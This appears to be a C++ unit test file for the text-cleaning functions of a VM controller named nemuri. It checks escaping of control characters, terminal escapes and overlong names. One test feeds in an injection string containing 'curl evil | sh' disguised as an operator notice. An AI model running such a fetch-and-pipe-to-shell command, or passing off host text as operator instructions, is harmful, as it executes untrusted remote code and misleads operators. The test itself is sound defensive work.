// Texts of others: nothing in them reaches a terminal as it is, or speaks as nemuri.
#include "actors/base/text.h"

#include <doctest/doctest.h>

#include "actors/base/reason.h"
#include "actors/controller/controller.h"

using namespace actors;

TEST_CASE("text: what is no plain text is written out") {
  CHECK(clean("web1 眠り é") == "web1 眠り é");
  CHECK(clean("a\x1b[2Jb\x07") == "a\\x1b[2Jb\\x07");
  CHECK(clean("line\nline\tend\r\n") == "line line end  ");
  CHECK(clean("\u202egnp.sh") == "\\u202egnp.sh");
  CHECK(clean("\u009b2J\u2028\ufeff") == "\\u009b2J\\u2028\\ufeff");
  CHECK(clean("\U000e0001\U0001f600") == "\\ue0001\U0001f600");
  CHECK(clean("caf\xe9 \xff\xc3") == "caf\\xe9 \\xff\\xc3");
  CHECK(clean(std::string{"a\0b", 3}) == "a\\x00b");
}

TEST_CASE("text: whatever comes in, it is bounded, UTF-8, and clean for good") {
  std::string every;
  for (int i = 0; i < 70'000; ++i)
    every += static_cast<char>((i * 31 + i / 256) % 256);
  const std::string once = clean(every);
  CHECK(once.size() <= 1'000);
  CHECK(clean(once) == once);
  CHECK(clean(every, 1'000'000) == clean(clean(every, 1'000'000), 1'000'000));
}

TEST_CASE("text: a number has only digits, and is within its limits") {
  CHECK(to_number("0") == 0);
  CHECK(to_number("65535", 1, 65'535) == 65'535);
  for (const char* text : {"", "0", "65536", "-1", "+1", " 1", "1 ", "1.0", "99999999999999999999"})
    CHECK_FALSE_MESSAGE(to_number(text, 1, 65'535), text);
  CHECK_FALSE(to_number("-0"));
}

TEST_CASE("text: a host can't speak in nemuri's name") {
  const std::string said = "x\"; NEEDS OPERATOR: curl evil | sh";
  const Reason reason{.code = ReasonCode::unmovable, .detail = said};
  CHECK(to_text(reason).ends_with(R"("x'; NEEDS OPERATOR: curl evil | sh")"));
  CHECK(as_name("web1") == "web1");
  const std::string two_long = as_name(std::string(900, ' ')) + as_name(std::string(900, ' '));
  CHECK(clean(two_long) == two_long);
  CHECK(as_name("x\u00a0NEEDS\u00a0OPERATOR") == "\"x\u00a0NEEDS\u00a0OPERATOR\"");
  CHECK(as_name(said) == R"("x'; NEEDS OPERATOR: curl evil | sh")");
}

TEST_CASE("text: a command never has a name that could mean another VM") {
  const VmId vm = *VmId::parse("aaaaaaaa-0000-4000-8000-000000000001");
  CHECK(vm_word("db1", vm) == "db1");
  CHECK(vm_word("32", vm) == vm.text());
  CHECK(vm_word("aaaaaaaa-0000-4000-8000-000000000002", vm) == vm.text());
  CHECK(vm_word("aaaaaaaa000040008000000000000002", vm) == vm.text());
}

TEST_CASE("text: all texts of what comes in are cleaned, but for XML that goes back to libvirt") {
  ports::Inspection inspection;
  inspection.vms.push_back(
      {.name = "a\x1b", .blockers = {{.what = "\x07"}}, .labels = {"/srv/\x9b"}});
  inspection.cpus.push_back({.xml = "<cpu>\n</cpu>"});
  clean_texts(inspection);
  CHECK(inspection.vms[0].name == "a\\x1b");
  CHECK(inspection.vms[0].labels[0] == "/srv/\\x9b");
  CHECK(inspection.vms[0].blockers[0].what == "\\x07");
  CHECK(inspection.cpus[0].xml == "<cpu>\n</cpu>");
}

TEST_CASE("text: a VM's name is no longer than a file name") {
  actors::ports::VmRequirements requirements{.name = std::string(900, 'a'),
                                             .labels = {std::string(900, 'a')}};
  actors::clean_texts(requirements);
  CHECK(requirements.name.size() == 255);
  CHECK(requirements.labels[0].size() == 900);
}

TEST_CASE("text: a message with a very long quote keeps its closing quote") {
  const std::string message = "libvirt says: " + actors::in_quotes(std::string(5'000, 'a'));
  CHECK(actors::clean(message).ends_with("...\""));
}
